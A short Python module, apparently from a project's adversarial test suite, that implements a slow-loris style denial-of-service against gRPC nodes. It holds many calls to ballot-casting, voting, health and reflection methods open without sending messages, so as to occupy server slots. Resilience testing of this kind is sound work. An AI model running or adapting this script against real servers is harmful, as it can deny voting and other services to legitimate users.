"""Calls that never send their message: 140 bytes each, to occupy a slot."""

from collections.abc import Sequence
from itertools import cycle

from hostile.crowd import callers
from hostile.line import Line, Target

CONNECTIONS, CALLS = 45, 20  # thrice as many as a node waits for, and no flood
METHODS = (
    "/quorate.v1.BallotService/CheckBallot",
    "/quorate.v1.BallotService/CastBallot",
    "/voting.eVoting/CastVote",
    "/grpc.health.v1.Health/Watch",
    "/grpc.reflection.v1alpha.ServerReflection/ServerReflectionInfo",
)


async def attack(targets: Sequence[Target]) -> None:
    """Keep as many begun as the node lets one have."""

    async def begin(line: Line) -> None:
        for method in cycle(METHODS):
            await line.room(CALLS)
            line.begin(method)

    await callers(targets, CONNECTIONS, begin)
